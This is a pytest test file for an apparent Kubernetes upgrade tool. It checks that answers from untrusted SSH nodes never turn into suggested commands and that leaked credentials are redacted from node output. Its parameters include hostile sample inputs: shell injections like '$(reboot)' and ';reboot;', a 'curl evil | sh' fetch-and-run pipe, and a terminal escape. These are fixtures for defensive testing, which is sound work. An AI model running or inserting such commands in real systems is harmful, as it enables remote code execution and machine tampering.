"""Nodes that lie. Whoever is root there controls every answer, and must not harm the operator's machine."""

from __future__ import annotations

from base64 import b64encode
from collections.abc import Awaitable, Callable
from typing import Any

import pytest

from kubectl_upgrade.model.errors import AccessError, LockedError, UpgradeError
from kubectl_upgrade.world import Fence, Machine
from kubectl_upgrade.world.bundle import Bundle
from kubectl_upgrade.world.nodes import SshNodes
from kubectl_upgrade.world.ssh import Ssh
from kubectl_upgrade.world.ssh_options import SshOptions
from kubectl_upgrade.world.ssh_session import LONGEST_ANSWER
from tests.support import golden
from tests.support.local_node import Stub
from tests.world.stubs import answering

MACHINE = Machine("w1", "127.0.0.1")
FENCE = Fence("0123456789abcdef" * 2, 1, "0" * 16)
UNIT = "upgrade-cp-01234567-0123456789ab-1"


async def ask(question: Callable[[SshNodes], Awaitable[Any]]) -> Any:
    nodes = SshNodes(Ssh(SshOptions()), Bundle.ours())
    try:
        return await question(nodes)
    finally:
        await nodes.close()


def says(text: str) -> str:
    return answering(f"cat <<'END'\n{text}\nEND")


def encoded(data: bytes) -> str:
    return b64encode(data).decode()


@pytest.mark.repeated
@pytest.mark.parametrize(
    "line",
    [
        "host",
        "host !!!",
        "host " + encoded(b"no exit code"),
        "host " + encoded(b"hostname x\n" + b"9" * 5000),
        "h\u00f6st " + encoded(b"\n0"),
        "host \u00e9",
    ],
)
async def test_a_malformed_fact_is_an_error_without_a_traceback(stub: Stub, line: str) -> None:
    stub(says(f"upgrade-cp: {line}"))
    with pytest.raises(AccessError, match="gathering facts on w1"):
        await ask(lambda nodes: nodes.probe(MACHINE, ["host"]))


@pytest.mark.slow
@pytest.mark.parametrize(
    "answer",
    [
        "held $(reboot) 1 0000000000000000",
        "held ;reboot; 1 0000000000000000",
        f"held {FENCE.run} 1 x; curl evil | sh",
        f"busy {UNIT}; curl evil | sh",
        "busy \x1b]0;title\x07",
        "anything",
        "",
    ],
)
async def test_a_nodes_answer_never_becomes_a_suggested_command(stub: Stub, answer: str) -> None:
    stub(says(f"upgrade-cp: {answer}"))
    for question in (
        lambda nodes: nodes.raise_fence(MACHINE, FENCE),
        lambda nodes: nodes.start(MACHINE, FENCE, UNIT, "restart-kubelet", []),
    ):
        with pytest.raises(UpgradeError) as caught:
            await ask(question)
        golden.check(caught.value.message)
        assert not {"reboot", "curl", "title"} & set(caught.value.fix.replace(";", " ").split())


async def test_a_valid_answer_is_understood(stub: Stub) -> None:
    """The counterpart of the test above: a real answer is understood."""
    stub(says(f"upgrade-cp: held {'f' * 32} 1 0000000000000000"))
    with pytest.raises(LockedError, match="holds the node"):
        await ask(lambda nodes: nodes.raise_fence(MACHINE, FENCE))


@pytest.mark.slow
@pytest.mark.parametrize("state", ["exited", "exited \u0663", f"exited {'9' * 5000}", "running 1", "dead", "exited -1"])
async def test_an_unknown_state_is_refused(stub: Stub, state: str) -> None:
    stub(says(f"upgrade-cp: {state}"))
    with golden.raises(AccessError):
        await ask(lambda nodes: nodes.wait(MACHINE, UNIT, 0))


@pytest.mark.slow
async def test_endless_output_is_cut_off(stub: Stub) -> None:
    """Every answer has the maximal size, so the client asks for more."""
    stub(answering("echo 'upgrade-cp: exited 0'; head -c 65536 /dev/zero | tr '\\0' x"))
    status = await ask(lambda nodes: nodes.wait(MACHINE, UNIT, 0))
    assert (status.state, len(status.output)) == ("exited", 16 * 65536)


async def test_an_endless_answer_is_cut_off(stub: Stub) -> None:
    stub(f"case $* in *-O*) exit ;; esac\nhead -c {3 * LONGEST_ANSWER} /dev/zero")
    with golden.raises(AccessError):
        await ask(lambda nodes: nodes.probe(MACHINE, ["host"]))


@pytest.mark.slow
async def test_secrets_in_a_nodes_output_are_removed(stub: Stub) -> None:
    stub(says("upgrade-cp: exited 100\nE: https://user:canary@mirror/v1.35 403\n--token=canary\nBearer canary12345"))
    assert "canary" not in (await ask(lambda nodes: nodes.wait(MACHINE, UNIT, 0))).output
    fact = encoded(b"refused v1.35 https://u:canary@mirror/ 403\n0")
    stub(says(f"upgrade-cp: offers {fact}"))
    found = await ask(lambda nodes: nodes.probe(MACHINE, ["offers"]))
    assert found["offers"].text == "refused v1.35 https://***@mirror/ 403"
